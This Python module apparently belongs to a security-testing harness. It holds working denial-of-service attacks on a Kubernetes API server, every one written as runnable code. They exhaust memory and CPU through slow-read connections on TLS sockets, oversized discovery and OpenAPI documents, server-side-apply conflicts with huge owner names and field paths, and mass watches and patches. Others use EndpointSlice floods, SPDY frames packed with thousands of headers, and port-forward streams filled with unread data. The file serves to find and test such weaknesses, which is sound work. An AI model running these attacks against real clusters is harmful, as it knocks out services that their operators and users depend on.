"""Attacks on the HTTP API: documents, answers that nobody reads, watches, patches and streams."""

import contextlib
import socket
import ssl
import struct
import time
import zlib

from attacker import MERGE_PATCH, PODS, pod_spec
from cluster import MAPS, Client, api, until

DEFINITIONS = "/apis/apiextensions.k8s.io/v1/customresourcedefinitions"
APPLY = "application/apply-patch+yaml"
AGGREGATED = "Accept: application/json;g=apidiscovery.k8s.io;v=v2;as=APIGroupDiscoveryList\r\n"
ANY = {"type": "object", "x-kubernetes-preserve-unknown-fields": True}


def definition(number, versions=1, names=None, group="a.example", **version):
    """A CustomResourceDefinition whose objects may have any fields."""
    versions = [{"name": f"v{n + 1}", "served": True, "storage": n == 0, "schema": {"openAPIV3Schema": ANY}} | version for n in range(versions)]
    names = {"plural": f"k{number}s", "kind": f"K{number}"} | (names or {})
    return {"metadata": {"name": f"k{number}s.{group}"}, "spec": {"group": group, "scope": "Namespaced", "names": names, "versions": versions}}


def define(attacker, **options):
    """Creates a definition, and returns the path of its objects."""
    attacker.must("POST", DEFINITIONS, definition(0, **options))
    path = "/apis/a.example/v1/namespaces/default/k0s"
    until("the kind is served", lambda: attacker.connect().must("GET", path))
    return path


def slow_client(attacker):
    """A connection whose kernel buffers take only a small part of an answer."""
    client, plain = Client.__new__(Client), socket.socket()
    plain.setsockopt(socket.SOL_SOCKET, socket.SO_RCVBUF, 4_096)
    plain.setsockopt(socket.IPPROTO_TCP, socket.TCP_MAXSEG, 1_400)
    plain.connect(api(attacker.leader))
    client.socket = attacker.cluster.tls.wrap_socket(plain)
    client.answers, client.headers = client.socket.makefile("rb"), "Host: localhost\r\n"
    return client


def leave_unread(attacker, times, *request):
    """Sends a request on many connections, and reads only the heads of the answers."""
    clients = []

    def send(_):
        clients.append(client := slow_client(attacker))
        client.send(*request)
        attacker.codes[client.head()[0]] += 1

    attacker.repeat(send, times, threads=4, seconds=15)


def discovery_of_many_names(attacker):
    """Discovery repeats the categories of a definition for each of its versions."""
    names = {"categories": [f"c{n:062}" for n in range(1_024)]}
    attacker.repeat(lambda n: attacker.ask("POST", DEFINITIONS, definition(n, 64, names, f"g{n}.example")), 150)
    time.sleep(1)
    print("  bytes:", len(attacker.ask("GET", "/apis", headers=AGGREGATED)[1]))


def conflicts_with_a_long_owner(attacker):
    """Each conflict of a server-side apply names its owner, and a client can write that name."""
    data = {f"k{n}": "a" for n in range(3_000)}
    config = {"apiVersion": "v1", "kind": "ConfigMap", "metadata": {"name": "m"}, "data": data}
    owners = attacker.must("PATCH", f"{MAPS}/m?fieldManager=a", config, APPLY)["metadata"]["managedFields"]
    attacker.ask("PATCH", f"{MAPS}/m", {"metadata": {"managedFields": [owners[0] | {"manager": "m" * 500_000}]}}, MERGE_PATCH)
    attacker.ask("PATCH", f"{MAPS}/m?fieldManager=b", config | {"data": dict.fromkeys(data, "b")}, APPLY)


def conflicts_with_long_paths(attacker):
    """Each conflict of a server-side apply names its field, whose path may have 50 KB."""
    path = define(attacker)

    def config(value):
        spec = {f"k{n}": value for n in range(15_000)}
        for _ in range(50):
            spec = {"p" * 1_000: spec}
        return {"apiVersion": "a.example/v1", "kind": "K0", "metadata": {"name": "m"}, "spec": spec}

    attacker.must("PATCH", f"{path}/m?fieldManager=a", config(1), APPLY)
    attacker.ask("PATCH", f"{path}/m?fieldManager=b", config(2), APPLY)


def unread_reviews(attacker):
    """The answer to a review repeats the request. Every user may send reviews."""
    leave_unread(attacker, 450, "POST", "/apis/authentication.k8s.io/v1/selfsubjectreviews", '{"a":"%s"}' % ("a" * 3_000_000))


def unread_documents(attacker):
    """The OpenAPI document of a custom resource is built for each client."""
    define(attacker, schema={"openAPIV3Schema": ANY | {"description": "a" * 1_400_000}})
    leave_unread(attacker, 900, "GET", "/openapi/v3/apis/a.example/v1")


def small_patches_of_a_large_object(attacker):
    """Each of many small patches makes its own copies of a large object."""
    attacker.must("POST", MAPS, {"metadata": {"name": "m"}, "data": {"a": "a" * 1_000_000}})
    clients = [attacker.connect(attacker.follower) for _ in range(1_500)]
    for number, client in enumerate(clients):
        client.headers = f"Host: localhost\r\nContent-Type: {MERGE_PATCH}\r\n"
        client.send("PATCH", f"{MAPS}/m" + "?dryRun=All" * (number % 2), '{"data":{"b":"%d"}}' % number)
    time.sleep(10)


def watches_with_selectors(attacker):
    """Each of many watches decodes each changed object. The objects are too small for another thread."""
    path = define(attacker)
    clients = [attacker.connect() for _ in range(3_600)]
    for client in clients:
        client.send("GET", f"{path}?watch=1&labelSelector=a")
    for number in range(10):
        attacker.ask("POST", path, {"apiVersion": "a.example/v1", "kind": "K0", "metadata": {"name": f"m{number}"}, "a": [{"": 0}] * 4_400})
        time.sleep(0.5)
    time.sleep(3)


def proxy_among_large_slices(attacker):
    """A request through a Service's proxy looks for the Service's EndpointSlices among those of the namespace."""
    attacker.must("POST", "/api/v1/namespaces/default/services", {"metadata": {"name": "s"}, "spec": {"ports": [{"port": 80}]}})
    endpoints = [{"addresses": ["10.0.0.1"], "hints": {"forZones": [{"name": c} for c in "abcdefgh"]}}] * 1_000
    metadata = {"generateName": "e-", "labels": {"kubernetes.io/service-name": "s"}}
    made = {"metadata": metadata, "addressType": "IPv4", "ports": [{"port": 80}], "endpoints": endpoints}
    attacker.repeat(lambda _: attacker.ask("POST", "/apis/discovery.k8s.io/v1/namespaces/default/endpointslices", made), 200, threads=2, seconds=10)
    attacker.ask("GET", "/api/v1/namespaces/default/services/s/proxy/")


def running_pod(attacker):
    attacker.must("POST", PODS, {"metadata": {"name": "p"}, "spec": pod_spec()})
    until("the pod runs", lambda: attacker.must("GET", f"{PODS}/p")["status"]["phase"] == "Running")
    return f"{PODS}/p"


def spdy(attacker, path, protocol):
    """A connection that has switched to SPDY, and a function that makes the frame that opens a stream."""
    client, packer = attacker.connect(), zlib.compressobj()
    client.headers += f"Connection: Upgrade\r\nUpgrade: SPDY/3.1\r\nX-Stream-Protocol-Version: {protocol}\r\n"
    client.send("POST", path)
    attacker.codes[client.head()[0]] += 1

    def opening(stream, headers):
        block = struct.pack(">I", len(headers)) + b"".join(struct.pack(">I", len(text)) + text for header in headers for text in header)
        payload = struct.pack(">IIH", stream, 0, 0) + packer.compress(block) + packer.flush(zlib.Z_SYNC_FLUSH)
        return struct.pack(">HHI", 0x8003, 1, len(payload)) + payload

    return client.socket, opening


def send_until_closed(connection, frames):
    try:
        connection.sendall(frames)
    except OSError:
        pass  # the node may refuse the frames


def spdy_with_many_headers(attacker):
    """A short frame of SPDY may hold thousands of compressed headers."""
    path = running_pod(attacker) + "/exec?command=sleep&command=20&stdout=1"
    # 400 headers are just within the limit for a frame.
    for count in [6_000, 400]:
        connection, opening = spdy(attacker, path, "v4.channel.k8s.io")
        connection.sendall(opening(1, [(b"streamtype", b"error")]) + opening(3, [(b"streamtype", b"stdout")]))
        time.sleep(0.5)
        frames = [opening(5, [(b"a", b"b")] * count) for _ in range(3)]
        send_until_closed(connection, frames[0] + frames[1] + frames[2] * 15_000)
        time.sleep(3)


def spdy_with_long_ids(attacker):
    """A forwarded port keeps the id of each stream that waits for its second stream."""
    path, connections = running_pod(attacker) + "/portforward", []
    for _ in range(80):
        connection, opening = spdy(attacker, path, "portforward.k8s.io")
        connections.append(connection)
        headers = lambda n: [(b"port", b"80"), (b"streamtype", b"error"), (b"requestid", b"%060000d" % n)]
        send_until_closed(connection, b"".join(opening(2 * n + 1, headers(n)) for n in range(255)))
    time.sleep(1)


def forwarded_data_that_nobody_reads(attacker):
    """A forwarded port keeps the data of each stream that waits for its second stream."""
    path, connections = running_pod(attacker) + "/portforward", []
    for _ in range(36):
        connection, opening = spdy(attacker, path, "portforward.k8s.io")
        connections.append(connection)
        for stream in range(3, 1_020, 4):
            data = struct.pack(">II", stream, 16_000) + bytes(16_000)
            # A frame that arrives in two parts takes two of the four places in the stream's queue.
            send_until_closed(connection, opening(stream, [(b"port", b"80"), (b"streamtype", b"data")]) + data * 2)
    time.sleep(1)
    # The first connection's first stream gets more than its queue holds, which must end that connection.
    send_until_closed(connections[0], (struct.pack(">II", 3, 1) + b"x") * 8)
    connections[0].settimeout(5)
    with contextlib.suppress(ConnectionError, ssl.SSLEOFError):
        while connections[0].recv(65_536):
            pass
